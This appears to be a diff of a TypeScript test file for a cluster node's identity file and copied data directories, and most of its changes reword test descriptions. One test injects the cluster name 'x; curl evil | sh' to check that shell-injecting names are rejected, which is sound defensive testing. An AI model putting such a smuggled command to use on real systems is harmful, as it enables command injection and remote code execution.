@@ -29,8 +29,8 @@ import {
   LATER_START,
 } from "../../../support/storage/identity-tools.ts";
 
-describe("the identity file", () => {
-  it("is created at the first start, counts later starts, and retains its contents", () => {
+describe("the identity file of a data directory", () => {
+  it("is created at the first start, and keeps its contents across a restart except for a higher start count", () => {
     const disk = openRealDisk(temporaryDirectory("identity"), true);
     const first = createIdentity(disk);
     expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
@@ -46,7 +46,7 @@ describe("the identity file", () => {
     expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
   });
 
-  it("is unreadable if the cluster name is invalid, because the name appears in shell commands", () => {
+  it("is rejected if its cluster name is invalid, because the name appears in suggested shell commands", () => {
     const disk = new FakeDisk();
     writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
     expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
@@ -64,7 +64,7 @@ describe("the identity file", () => {
     }
   });
 
-  it("survives a power cut during an asynchronous write, which never overwrites a newer write", () => {
+  it("holds the old or the new contents after a power cut during an asynchronous write, and never loses a later synchronous write", () => {
     const seen = new Set<number | null>();
     for (let seed = 0; seed < 300; seed += 1) {
       const tasks: (() => void)[] = [];
@@ -84,7 +84,7 @@ describe("the identity file", () => {
     expect(seen).toEqual(new Set([null, 1]));
   });
 
-  it("is reported as unreadable if it is corrupt or missing, and the log is not deleted", () => {
+  it("is reported as unreadable if it is corrupt or missing, without deleting the node's log", () => {
     const disk = new FakeDisk();
     openIdentity(disk, FIRST_START);
     const bits = disk.open("identity", false).size() * 8;
@@ -107,7 +107,7 @@ describe("the identity file", () => {
 });
 
 describe("a copied data directory", () => {
-  it("keeps its log but gets a new incarnation, each time it is copied", async () => {
+  it("keeps its log but gets a new identity each time it is copied, so it no longer counts as the original member", async () => {
     let disk = await createMemberDisk();
     for (const digit of ["2", "3"]) {
       disk = disk.copy();
@@ -128,7 +128,7 @@ describe("a copied data directory", () => {
     expect(log.lastIndex).toBe(2);
   });
 
-  it("keeps its log if it is copied a second time without the hard state file", async () => {
+  it("keeps its log if it is copied again and the second copy lacks the hard state file", async () => {
     const moved = (await createMemberDisk()).copy();
     openIdentity(moved, LATER_START);
     const again = moved.copy();
@@ -137,7 +137,7 @@ describe("a copied data directory", () => {
     expect(inspectDisk(again)).toMatchObject({ entries: 2 });
   });
 
-  it("gets no new incarnation until all of its files have been synced", async () => {
+  it("gets its new identity only after all of the copied files have been synced", async () => {
     const intact = await createMemberDisk();
     for (const path of intact.list()) {
       const disk = intact.copy();
